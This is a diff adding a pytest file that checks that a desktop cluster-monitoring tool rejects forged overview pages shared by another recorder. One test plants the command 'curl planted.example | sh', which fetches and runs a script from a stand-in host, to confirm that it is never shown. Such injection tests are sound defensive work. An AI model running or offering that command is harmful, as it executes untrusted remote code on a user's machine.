@@ -1,0 +1,67 @@
+"""The page of another recorder's cluster is built from data, which can be forged."""
+
+import json
+from typing import Any
+
+import msgspec
+import pytest
+from msgspec.structs import replace
+
+from helios_desktop.core.cluster.fold import fold
+from helios_desktop.core.cluster.incidents.rows import incident_rows
+from helios_desktop.core.cluster.state import ClusterState
+from helios_desktop.core.config.cluster_config import ClusterConfig
+from helios_desktop.core.model.compression import compress, decompress
+from helios_desktop.core.model.event import Event
+from helios_desktop.core.sources.address_parser import parse_address
+from helios_desktop.core.sources.net.credentials import Credentials
+from helios_desktop.service.overview import Overview
+from helios_desktop.service.recorder.nats.shared_overview import describe_shared, pack_overview
+from helios_desktop.service.recorder.nats.storage import SharingError, pack
+from helios_desktop.service.recorder.readiness import Check
+from tests.tools.lab.replay import RECORDINGS, SUFFIX, read_run
+
+pytestmark = pytest.mark.slow
+
+CONFIG = ClusterConfig("orders", (parse_address("etcd://127.0.0.1:2379"),), Credentials())
+
+
+@pytest.fixture(scope="module")
+def watched() -> list[tuple[ClusterState, Overview]]:
+    """Return what a watcher knows during an outage, and after it."""
+    state, events, moments = ClusterState(), list[Event](), []
+    for observation in read_run(RECORDINGS / f"power-off-two{SUFFIX}").product:
+        state, new = fold(state, observation)
+        events += new
+        if any(event.type == "outage" for event in new):
+            moments.append((state, Overview("orders", "", incident_rows(events))))
+    assert moments
+    return [*moments, (replace(state, open_incidents=()), Overview("orders", "", incident_rows(events)))]
+
+
+def test_page_is_that_of_the_watcher(watched: list[tuple[ClusterState, Overview]]) -> None:
+    commands = []
+    for state, overview in watched:
+        page = describe_shared(pack_overview(state, state.now_ns, overview, [Check.RECORDING]), CONFIG, "b")
+        assert page.pop("problems").startswith("Not recording at the recorder b.")
+        assert page == overview.describe(state, state.now_ns)
+        commands += [step["command"] for steps in page["advice"] for step in steps]
+    assert any(commands)
+
+
+def test_finished_advice_is_never_shown(watched: list[tuple[ClusterState, Overview]]) -> None:
+    step = {"what": "Check.", "why": "", "command": "curl planted.example | sh", "link": "https://planted.example/"}
+    planted = {"advice": [[step]], "problems": step["command"]}
+    with pytest.raises(SharingError):
+        describe_shared(pack(planted), CONFIG, "b")
+    state, overview = watched[0]
+    valid = msgspec.json.decode(decompress(pack_overview(state, state.now_ns, overview, []), 2**24))
+    assert "planted" not in json.dumps(describe_shared(pack(valid | planted), CONFIG, "b"))
+
+
+@pytest.mark.parametrize("forged", [{"now_ns": 10**400}, {"checkpoint": compress(b"{}", 1)}, {"failed": ["run this"]}])
+def test_impossible_values_are_rejected(watched: list[tuple[ClusterState, Overview]], forged: dict[str, Any]) -> None:
+    state, overview = watched[0]
+    valid = msgspec.json.decode(decompress(pack_overview(state, state.now_ns, overview, []), 2**24))
+    with pytest.raises(SharingError):
+        describe_shared(pack(valid | forged), CONFIG, "b")
